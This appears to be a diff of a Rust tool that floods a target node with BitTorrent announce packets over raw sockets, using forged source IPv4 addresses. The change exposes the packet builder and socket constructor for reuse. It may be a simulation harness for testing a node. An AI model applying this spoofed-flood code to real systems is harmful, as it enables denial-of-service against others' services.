@@ -166,7 +166,7 @@ fn attack(target: SocketAddr, attackers: &[Attacker], capacity: f64, seconds: u6
 
 /// Floods from attacker and spoofed addresses. Packets are prebuilt to leave CPU time for the node and its clients.
 fn send(target: SocketAddr, attackers: &[Attacker], capacity: f64, seed: u64, sent: &AtomicU64, done: &AtomicBool) {
-    let socket = Socket::new(Domain::IPV4, Type::RAW, Some(Protocol::from(255))).unwrap();
+    let socket = raw_socket();
     let mut random = SmallRng::seed_from_u64(seed);
     let announce = |attacker: &Attacker| packet(attacker.address, target, &leecher(1).bytes(attacker.id, 1));
     let mut known: Vec<_> = attackers.iter().map(announce).collect();
@@ -202,14 +202,22 @@ const SOURCE: Range<usize> = 12..16;
 /// The peer port in an announce (BEP 15), after the IPv4 and UDP headers.
 const PORT: Range<usize> = 28 + 96..28 + 98;
 
+/// The source port of every [`packet`].
+pub const SOURCE_PORT: u16 = 4000;
+
+/// Opens a socket that sends each [`packet`] as it is.
+pub fn raw_socket() -> Socket {
+    Socket::new(Domain::IPV4, Type::RAW, Some(Protocol::from(255))).unwrap()
+}
+
 /// Builds an IPv4 packet (RFC 791) without a UDP checksum. The kernel fills in the IP length and header checksum.
-fn packet(source: Ipv4Addr, target: SocketAddr, data: &[u8]) -> Vec<u8> {
+pub fn packet(source: Ipv4Addr, target: SocketAddr, data: &[u8]) -> Vec<u8> {
     let SocketAddr::V4(target) = target else { unreachable!("the flood is IPv4 only") };
     let length = u16::try_from(8 + data.len()).unwrap();
     let mut packet = vec![0x45, 0, 0, 0, 0, 0, 0, 0, 64, 17, 0, 0];
     packet.extend(source.octets());
     packet.extend(target.ip().octets());
-    packet.extend([4000u16, target.port(), length, 0].map(u16::to_be_bytes).as_flattened());
+    packet.extend([SOURCE_PORT, target.port(), length, 0].map(u16::to_be_bytes).as_flattened());
     packet.extend(data);
     packet
 }
